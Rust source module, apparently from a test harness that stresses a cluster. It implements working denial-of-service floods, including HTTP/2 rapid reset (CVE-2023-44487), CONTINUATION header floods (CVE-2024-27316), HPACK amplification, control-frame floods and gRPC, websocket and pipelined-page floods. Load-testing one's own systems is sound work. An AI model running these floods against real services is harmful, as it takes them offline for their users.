//! Frames and requests that are cheap to send but expensive to handle.

use bytes::{Bytes, BytesMut};
use tokio::{
    io::{AsyncReadExt, AsyncWriteExt},
    net::TcpStream,
    task::JoinSet,
    time::{Instant, timeout},
};

use super::{OPEN_WEBSOCKET, grpc, hold_time, ports, repeat};
use crate::scenario::abuse::{
    test_cluster::Target,
    wire::{
        dial,
        frames::{
            CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, PREFACE, SETTINGS,
            WINDOW_UPDATE, header_block_for_put, literal_header, put_frame, put_request_and_reset,
        },
    },
};

/// The number of connections to each member.
const CONNECTIONS: usize = 4;

/// The number of frames in each write.
const BATCH_FRAMES: u32 = 200;

/// The number of copies of [`INDEXED_FIELD`] in each request. Each copy needs one byte on the wire, but
/// counts as 60 bytes in the decoded header list.
const FIELDS: usize = 1_900;
/// `accept-encoding: gzip, deflate` in HPACK's static table.
const INDEXED_FIELD: u8 = 0x80 | 16;

/// The number of empty gRPC messages in one request.
const MESSAGES: usize = 200_000;

/// Pages that need no authentication but cost CPU time.
const PAGES: [&str; 4] = ["/metrics", "/readyz?verbose", "/health", "/debug/vars"];

/// Writes the frames of one batch into the buffer. Batches of a connection are numbered from 0.
type EncodeBatch = fn(&mut BytesMut, u32);

/// CVE-2023-44487 (rapid reset): requests that the client cancels immediately.
pub async fn send_resets(target: Target) -> anyhow::Result<usize> {
    flood(&target, |buffer, batch| {
        let header = header_block_for_put();
        for number in 0..BATCH_FRAMES {
            // Streams that a client opens have odd numbers.
            put_request_and_reset(buffer, 2 * (batch * BATCH_FRAMES + number) + 1, &header);
        }
    })
    .await
}

/// CVE-2024-27316: a header that never ends.
pub async fn send_continuations(target: Target) -> anyhow::Result<usize> {
    flood(&target, |buffer, batch| {
        if batch == 0 {
            put_frame(buffer, HEADERS, 0, 1, &header_block_for_put());
        }
        let field = literal_header(b"name", &[b'a'; 4000]);
        for _ in 0..BATCH_FRAMES {
            put_frame(buffer, CONTINUATION, 0, 1, &field);
        }
    })
    .await
}

/// Control frames that a member must answer or process, and empty data frames.
pub async fn send_control(target: Target) -> anyhow::Result<usize> {
    flood(&target, |buffer, batch| {
        if batch == 0 {
            put_frame(buffer, HEADERS, END_HEADERS, 1, &header_block_for_put());
        }
        for _ in 0..BATCH_FRAMES {
            match batch % 4 {
                0 => put_frame(buffer, PING, 0, 0, &[7; 8]),
                1 => put_frame(buffer, SETTINGS, 0, 0, &[]),
                2 => put_frame(buffer, WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes()),
                _ => put_frame(buffer, DATA, 0, 1, &[]),
            }
        }
    })
    .await
}

/// Requests whose headers are much longer after HPACK decoding than on the wire.
pub async fn send_fields(target: Target) -> anyhow::Result<usize> {
    flood(&target, |buffer, batch| {
        let header = [&header_block_for_put()[..], &[INDEXED_FIELD; FIELDS]].concat();
        for number in 0..BATCH_FRAMES {
            let stream = 2 * (batch * BATCH_FRAMES + number) + 1;
            put_frame(buffer, HEADERS, END_HEADERS | END_STREAM, stream, &header);
        }
    })
    .await
}

/// Watch streams with many empty messages.
pub async fn send_messages(target: Target) -> anyhow::Result<usize> {
    let empty = Bytes::from(vec![0; MESSAGES * 5]);
    let (watch, messages) = (grpc("Watch/Watch"), move |_| empty.clone());
    Ok(repeat(&target, CONNECTIONS, 10_000, watch, messages).await)
}

/// Websockets with many empty messages.
pub async fn send_websocket_messages(target: Target) -> anyhow::Result<usize> {
    // A text frame with two bytes and a mask of zeros.
    const FRAME: &[u8] = b"\x81\x82\0\0\0\0{}";
    flood_after(&target, OPEN_WEBSOCKET, |buffer, _| {
        for _ in 0..BATCH_FRAMES {
            buffer.extend_from_slice(FRAME);
        }
    })
    .await
}

/// Pipelined HTTP/1.1 requests by clients that read all responses.
pub async fn request_pages(target: Target) -> anyhow::Result<usize> {
    flood_after(&target, b"", |buffer, _| {
        for page in PAGES {
            let head = "HTTP/1.1\r\nHost: member\r\nAccept-Encoding: gzip\r\n\r\n";
            buffer.extend_from_slice(format!("GET {page} {head}").as_bytes());
        }
    })
    .await
}

/// Sends batches of HTTP/2 frames. Returns how many batches the members accepted. If a member closes a
/// connection, the client opens a new one.
async fn flood(target: &Target, encode_batch: EncodeBatch) -> anyhow::Result<usize> {
    flood_after(target, PREFACE, encode_batch).await
}

/// Like [`flood`], but every connection begins with `opening`.
async fn flood_after(
    target: &Target,
    opening: &'static [u8],
    encode_batch: EncodeBatch,
) -> anyhow::Result<usize> {
    let deadline = Instant::now() + hold_time(target);
    let mut clients = JoinSet::new();
    for port in ports(target, CONNECTIONS) {
        clients.spawn(async move {
            let mut batches = 0;
            while Instant::now() < deadline {
                if let Ok(stream) = dial(port).await {
                    let time_left = deadline.saturating_duration_since(Instant::now());
                    let send_batches = send(stream, opening, encode_batch, &mut batches);
                    let _ = timeout(time_left, send_batches).await;
                }
            }
            batches
        });
    }
    Ok(clients.join_all().await.into_iter().sum())
}

/// Sends batches until the member closes the connection. Responses are read and ignored.
async fn send(
    stream: TcpStream,
    opening: &[u8],
    encode_batch: EncodeBatch,
    batches: &mut usize,
) -> std::io::Result<()> {
    let (mut reader, mut writer) = stream.into_split();
    let read_responses = async move {
        let mut ignored = vec![0; 16 << 10];
        while reader.read(&mut ignored).await? > 0 {}
        std::io::Result::Ok(())
    };
    let write_batches = async {
        writer.write_all(opening).await?;
        let mut buffer = BytesMut::new();
        for batch in 0.. {
            buffer.clear();
            encode_batch(&mut buffer, batch);
            writer.write_all(&buffer).await?;
            *batches += 1;
        }
        std::io::Result::Ok(())
    };
    tokio::select! {
        ended = read_responses => ended,
        ended = write_batches => ended,
    }
}
